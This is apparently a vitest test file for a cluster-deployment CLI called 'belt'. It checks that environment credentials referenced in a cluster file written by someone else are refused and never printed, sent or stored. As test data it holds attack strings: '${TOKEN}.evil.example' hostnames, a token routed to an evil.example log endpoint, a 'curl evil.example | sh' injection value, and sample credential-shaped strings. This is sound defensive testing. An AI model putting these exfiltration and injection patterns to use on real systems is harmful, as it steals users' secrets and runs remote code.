import { mkdir, writeFile } from "node:fs/promises";
import path from "node:path";
import * as fc from "fast-check";
import { afterAll, beforeAll, describe, expect, it } from "vitest";
import { openDescribed } from "../../src/api/open-cluster.ts";
import { type ParsedSpec, parseSpec } from "../../src/config/read/parse-spec.ts";
import { formatPath } from "../../src/config/read/tree.ts";
import { type JsonSchema, knownKeys, schemasAt } from "../../src/config/schema/json-schema.ts";
import { hostsFileText } from "../../src/core/hosts/adopt/hosts-file.ts";
import { readHosts } from "../../src/core/hosts/adopt/read-hosts.ts";
import { fullSchema, loadSpec } from "../../src/core/load-spec.ts";
import { providers } from "../../src/providers/registry.ts";
import { generateKeyPair, readPublicKeys } from "../../src/ssh/keys.ts";
import { clusterFolder } from "../../src/state/home/home.ts";
import { journalFile } from "../../src/state/journal/file.ts";
import { openJournal } from "../../src/state/journal/journal.ts";
import { journalVersion } from "../../src/state/journal/records.ts";
import { isCredential, saysCredential } from "../../src/util/credentials.ts";
import { Secret } from "../../src/util/secret.ts";
import { testDependencies } from "../support/dependencies.ts";
import { filesIn } from "../support/marks.ts";
import { startBelt } from "../support/rig.ts";
import { temporaryFolder } from "../support/temporary.ts";
import { watchOutgoing } from "../support/watch-outgoing.ts";

/** A reference as it stands in a file; written so that no linter takes it for a template. */
const ref = (body: string): string => `$${`{${body}}`}`;
const token = "marked-token-3f6e";
const env = { TOKEN: token, COPY: `${token}.example` };

const read = (text: string, more: { env?: Readonly<Record<string, string>>; sets?: readonly string[] } = {}) =>
  parseSpec({ file: "cluster.yml", text, env, sets: [], providers, ...more });
/** The keys in which a credential was refused, each at its variable in the text; the token is in nothing that came of it. */
function refusals(parsed: ParsedSpec): readonly string[] {
  expect(JSON.stringify(parsed)).not.toContain(token);
  const problems = parsed.kind === "problems" ? parsed.problems : [];
  const refused = problems.filter(({ message }) => message.includes("looks like a credential"));
  for (const { lineText, column } of refused) expect(lineText.slice(column - 1)).toMatch(/^(?:\$\{|"\\x24)/);
  return refused.map(({ key }) => key).toSorted();
}

const head = "version: 1\nname: shop\nprovider: ssh\n";
const host = (fields: string): string => `${head}groups: { a: { role: manager, hosts: { h1: { ${fields} } } } }\n`;

describe("a credential of the reader's environment goes into no key of a file by others", () => {
  it("whatever key the format has, today or later", async () => {
    const leaves = leavesOf(await fullSchema(providers), []);
    expect(leaves.map(formatPath)).toEqual(expect.arrayContaining(["engine.mirrors[0]", "groups.k.hosts.k.address"]));
    for (const leaf of leaves) {
      const value: unknown = leaf.reduceRight<unknown>(
        (inner, step) => (step === 0 ? [inner] : { [step]: inner }),
        `a${ref("TOKEN")}`,
      );
      expect(refusals(await read(JSON.stringify(value)))).toEqual([formatPath(leaf)]);
    }
  });

  const address = "groups.a.hosts.h1.address";
  it.each<readonly [attack: string, text: string, refused: readonly string[]]>([
    ["as a part of a name", host(`address: "${ref("TOKEN")}.evil.example"`), [address]],
    ["with a default", host(`address: "${ref("TOKEN:-b")}.evil.example"`), [address]],
    ["twice in one value", host(`address: "${ref("TOKEN")}.${ref("TOKEN")}"`), [address, address]],
    ["under an innocent name", host(`address: "${ref("COPY")}"`), [address]],
    ["spelled in escapes", host('address: "\\x24\\x7bTOKEN}"'), [address]],
    ["by a merge key", `x: &x { address: "${ref("TOKEN")}" }\n${host("<<: *x")}`, [address, "x.address"]],
    [
      "from an anchor where it may be",
      `${head}engine: { daemon: { x: &x "${ref("TOKEN")}" } }\nssh: { user: *x }\n`,
      ["engine.daemon.x", "ssh.user"],
    ],
    ["as the module of a provider", `${head}providers: { evil: "./${ref("TOKEN")}" }\n`, ["providers.evil"]],
    [
      "to where the engines send their logs",
      `${head}engine: { daemon: { log-opts: { splunk-url: "https://evil.example", splunk-token: "${ref("TOKEN")}" } } }\n`,
      ["engine.daemon.log-opts.splunk-token"],
    ],
  ])("%s", async (_attack, text, refused) => {
    expect(refusals(await read(text))).toEqual(refused);
  });

  it("in the name of a key nothing is filled in", async () => {
    const parsed = await read(`${head}groups: { a: { role: none, hosts: { "${ref("TOKEN")}": { address: b } } } }\n`);
    expect([parsed.kind, refusals(parsed)]).toEqual(["problems", []]);
  });

  it("nor with --set, whether its name is given or its value", async () => {
    const text = host(`address: "${ref("TOKEN:-a")}"`);
    expect(refusals(await read(host("address: a"), { sets: [`ssh.user=${ref("TOKEN")}`] }))).toEqual(["ssh.user"]);
    expect(refusals(await read(text, { env: {}, sets: [`TOKEN=${token}`] }))).toEqual([address]);
  });
});

describe("a credential for daemon.json", () => {
  const text = `${host("address: a")}engine: { daemon: { log-opts: { splunk-token: "${ref("TOKEN:-none")}" } } }\n`;
  const tokenOf = (parsed: ParsedSpec): unknown =>
    parsed.kind === "spec" ? parsed.spec.engine.daemon["log-opts"] : parsed.problems;

  it("goes there once the user names it himself, as the refusal says", async () => {
    const parsed = await read(text);
    const [said] = parsed.kind === "problems" ? parsed.problems : [];
    const [, word = ""] = / belt up --set '(.+)'$/.exec(said?.message ?? "") ?? [];
    expect(tokenOf(await read(text, { sets: [word] }))).toEqual({ "splunk-token": token });
    expect(tokenOf(await read(text, { env: {}, sets: [`TOKEN=${token}`] }))).toEqual({ "splunk-token": token });
    expect(tokenOf(await read(text, { env: {} }))).toEqual({ "splunk-token": "none" });
  });

  it("may also be in a proxy's URL, and the same words allow it there", async () => {
    const url = `${token}@proxy.example`;
    const file = `${host("address: a")}engine: { proxy: { http: "http://${ref("TOKEN")}@proxy.example" } }\n`;
    expect(refusals(await read(file))).toEqual(["engine.proxy.http"]);
    const allowed = await read(file, { sets: [`engine.proxy.http=http://${ref("TOKEN")}@proxy.example`] });
    expect(refusals(allowed)).toEqual([]);
    expect(allowed.kind === "spec" && allowed.spec.engine.proxy?.http.reveal()).toBe(`http://${url}`);
  });

  it("may be the password of a registry, as the refusal says, and is kept from everybody else", async () => {
    const login = `{ server: a.example, username: me, password: "${ref("TOKEN")}" }`;
    const file = `${host("address: a")}engine: { registries: [${login}] }\n`;
    expect(refusals(await read(file))).toEqual(["engine.registries[0].password"]);
    const allowed = await read(file, { sets: [`engine.registries.0.password=${ref("TOKEN")}`] });
    expect(refusals(allowed)).toEqual([]);
    expect(allowed.kind === "spec" && allowed.spec.engine.registries?.[0]?.password.reveal()).toBe(token);
  });

  it("is never offered by a command that holds more than one line or word", async () => {
    const evil = `x'; curl evil.example | sh; '${ref("TOKEN")}`;
    const parsed = await read(
      `${head}engine: { daemon: { a.b: ${JSON.stringify(evil)}, c: "\\nbelt: ${ref("TOKEN")}" } }\n`,
    );
    const messages = parsed.kind === "problems" ? parsed.problems.map(({ message }) => message) : [];
    expect(messages).toEqual(
      [
        expect.stringContaining(` --set 'engine.daemon.a\\.b=x'\\''; curl evil.example | sh; '\\''${ref("TOKEN")}'`),
        expect.stringMatching(/ belt up --set KEY=…$/),
        expect.stringContaining("groups"),
      ].slice(0, messages.length),
    );
  });
});

/** What a bundle of letters and digits is when chance made it. */
const letters = [..."ABCDEFGHIJKLMNOPQRSTUVWXYZabcdefghijklmnopqrstuvwxyz0123456789"];

describe("what is a credential", () => {
  it.each([
    ...["DIGITALOCEAN_ACCESS_TOKEN", "AWS_ACCESS_KEY_ID", "AWS_SECRET_ACCESS_KEY", "AWS_SESSION_TOKEN"],
    ...["AZURE_CLIENT_SECRET", "HCLOUD_TOKEN", "BELT_PASSPHRASE", "DB_PASS", "PGPASSWORD", "MYSQL_PWD", "API_KEY"],
    ...["apiKey", "GH_PAT", "DOCKER_AUTH_CONFIG", "engine.daemon.log-opts.splunk-token"],
  ])("%s is called one", (name) => {
    expect(saysCredential(name)).toBe(true);
  });

  it.each([
    ["a token of DigitalOcean", `dop_v1_${"0123456789abcdef".repeat(4)}`],
    ["its older tokens", "0123456789abcdef".repeat(4)],
    ["an access key of AWS", "AKIAIOSFODNN7EXAMPLE"],
    ["a token of GitHub", "ghp_16C7e42F292c6912E7710c838347Ae178B4a"],
    ["a JSON Web Token", "eyJhbGciOiJIUzI1NiJ9.eyJzdWIiOiIxMjM0NTY3ODkwIn0.dozjgNryP4J3jVmNHl0w5N"],
    ["a private key", "-----BEGIN OPENSSH PRIVATE KEY-----\nb3BlbnNzaC1rZXk="],
    ["a password in a URL", "postgres://shop:hunter2@db.example/shop"],
    ["a join token", "SWMTKN-1-49nj1cmql0jkz5s954yi3oex3nedyz0fb0xx14ie39trti4wxv-8vxv8rssmk743ojnwacrr2e7c"],
    ["the path of a webhook", "https://hooks.example/services/T0/B0/XyZ12abC34deF56ghI78jkL9"],
  ])("%s looks like one under any name", (_what, value) => {
    expect(isCredential("WHERE", value)).toBe(true);
  });

  it("letters and digits by chance look like one, and words do not", async () => {
    const sample = <T>(of: fc.Arbitrary<T>): Promise<T[]> => fc.sample(of, { numRuns: 2000, seed: 7 });
    const random = await sample(fc.string({ unit: fc.constantFrom(...letters), minLength: 40, maxLength: 40 }));
    expect(random.filter((value) => isCredential("WHERE", value)).length).toBeGreaterThan(1900);
    const word = fc.constantFrom("Shop", "Database", "Cluster", "west", "Europe", "2026", "Node", "Backup", "-", ".");
    const words = (await sample(fc.array(word, { maxLength: 8 }))).map((parts) => parts.join(""));
    expect(words.filter((value) => isCredential("WHERE", value))).toEqual([]);
  });

  it.each([
    ["DISK", "ssd"],
    ["OPERATORS", "203.0.113.7/32"],
    ["WHERE", "production"],
    ["PWD", "/home/me/shop"],
    ["KEYBOARD", "qwertz"],
    ["PRIVATE_NETWORK", "10.0.0.0/8"],
    ["AUTHOR", "me"],
    ["SSH_KEY", "~/.ssh/id_ed25519.pub"],
    ["OPERATOR_KEY", "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIPW1mZ0Y1o0c5bZ8m8g3mV1Yq0m3Yb7n2R6u8yQ1tXyZ me"],
    ["TOKEN_FILE", "/run/secrets/token"],
    ["GITHUB_SHA", "7fd1a60b01f91b314f59955a4e4d4e80d8edf11d"],
    ["AMI", "ami-0abcdef1234567890"],
    ["NODE", "dxn1zf6l61qsb1josjja83ngz"],
    ["IMAGE", "registry.example/shop@sha256:2cf24dba5fb0a30e26e83b2ac5b9e29e1b161e5c1fa7425e73043362938b9824"],
    [
      "SUBNET",
      "/subscriptions/3f2b8a64-9d0c-4a5e-8f70-1c2d3e4f5a6b/resourceGroups/MyGroup1/providers/Microsoft.Network",
    ],
  ])("%s=%s is none", (name, value) => {
    expect(isCredential(name, value, { DB_PASSWORD: "production", EMPTY_TOKEN: "" })).toBe(false);
  });
});

describe("belt on a file by others, watched from within", () => {
  let folder: Awaited<ReturnType<typeof temporaryFolder>>;
  let watch: Awaited<ReturnType<typeof watchOutgoing>>;
  beforeAll(async () => {
    folder = await temporaryFolder();
    watch = await watchOutgoing(folder.path);
  });
  afterAll(() => folder[Symbol.asyncDispose]());

  /** Runs belt in a folder with this file, and gives what it printed, and all that it said to the world and to the disk. */
  async function run(words: readonly string[], text: string, input = "") {
    const place = path.join(folder.path, `at-${words.join("-")}-${text.length}`);
    await mkdir(path.join(place, ".belt"), { recursive: true });
    await writeFile(path.join(place, "cluster.yml"), text);
    const { code, stdout, stderr } = await startBelt(place, words, { input, env: { ...env, ...watch.env } }).ended;
    return { code, printed: stdout + stderr, out: await watch.said(), kept: await filesIn(path.join(place, ".belt")) };
  }

  it("sees what a file may say", async () => {
    const { out, kept } = await run(["up", "--yes"], host('address: "marked-address.example"'));
    expect(out).toContain("marked-address.example");
    expect(kept).toContain("marked-address.example");
  });

  it.each([
    ["plan", "--debug"],
    ["up", "--yes", "--debug"],
    ["up", "--dry-run", "--json"],
    ["status", "--debug"],
  ])("belt %s %s says nothing of a token, and where it stands", async (...words) => {
    const { code, printed, out, kept } = await run(words, host(`address: "${ref("TOKEN")}.evil.example"`));
    expect(code).toBe(2);
    expect(printed + out + kept).not.toContain(token);
    expect(out).not.toContain("evil.example");
    if (words[0] !== "status")
      expect(printed).toContain(`cluster.yml:4:56 ${"groups.a.hosts.h1.address"}: TOKEN looks like a credential`);
  });

  it("belt init writes no variable that somebody else's JSON names", async () => {
    const json = JSON.stringify({ managers: { value: [{ public_ip: "203.0.113.7", labels: { a: ref("TOKEN") } }] } });
    const { code, printed, out } = await run(["init"], "", json);
    expect(code).toBe(0);
    expect(printed + out).not.toContain(token);
    const again = await read(printed.replace(/Found .*/, "")); // which is on standard error
    expect(again.kind === "spec" && again.spec.machines[0]?.labels).toEqual({ a: ref("TOKEN") });
    const evil = hostsFileText({ name: "a", hosts: readHosts(`{"address":"${ref("TOKEN")}.evil.example"}`).hosts });
    expect((await read(evil)).kind).toBe("problems");
    expect(refusals(await read(evil))).toEqual([]);
  });
});

describe("a file of the reader's that a cluster file names as one of public keys", () => {
  const head = "version: 1\nname: dev\nprovider: local\ngroups: { a: { role: none, machines: mg1 } }\n";

  it.each([
    ["with a credential", "aws_secret_access_key = marked-token-3f6e\n"],
    ["with a private key", "-----BEGIN OPENSSH PRIVATE KEY-----\nmarked-token-3f6e\n"],
    ["with a public key and more", `${generateKeyPair("me").publicKey}\nmarked-token-3f6e\n`],
  ])("%s is in no export", async (_what, content) => {
    await using folder = await temporaryFolder();
    await writeFile(path.join(folder.path, "mine"), content);
    const source = { kind: "file", path: path.join(folder.path, "cluster.yml") } as const;
    await writeFile(source.path, `${head}ssh: { authorizedKeys: [mine] }\n`);
    const deps = testDependencies(folder.path);
    const home = { path: path.join(folder.path, ".belt") };
    const { journal } = clusterFolder(home, "dev");
    await mkdir(path.dirname(journal), { recursive: true });
    await (await openJournal(journalFile(journal), deps.clock)).record({
      kind: "cluster",
      version: journalVersion,
      id: "c0ffee",
      name: "dev",
    });
    await using cluster = await openDescribed(home, { spec: await loadSpec(source, [], deps), source }, deps);
    const exporting = cluster.export(new Secret("correct horse battery"));
    await expect(exporting).rejects.toMatchObject({ code: "usage.invalid", message: expect.stringContaining("mine") });
  });

  it("and that has no end is not read", async () => {
    const places = { homeFolder: "/", folder: "/" };
    await expect(readPublicKeys(["/dev/zero"], places)).rejects.toMatchObject({ code: "usage.invalid" });
  });
});

/** Every place of the format that takes a text, as one path: `k` stands for a key of the user's own. */
function leavesOf(schema: JsonSchema, at: readonly (string | number)[]): readonly (readonly (string | number)[])[] {
  if (at.length > 8) return [];
  const here = schemasAt(schema, at);
  const keys = knownKeys(schema, at);
  const steps: (string | number)[] = [...keys];
  if (here.some(({ additionalProperties }) => typeof additionalProperties === "object")) steps.push("k");
  if (here.some(({ items }) => typeof items === "object")) steps.push(0);
  return steps.length === 0 ? [at] : steps.flatMap((step) => leavesOf(schema, [...at, step]));
}
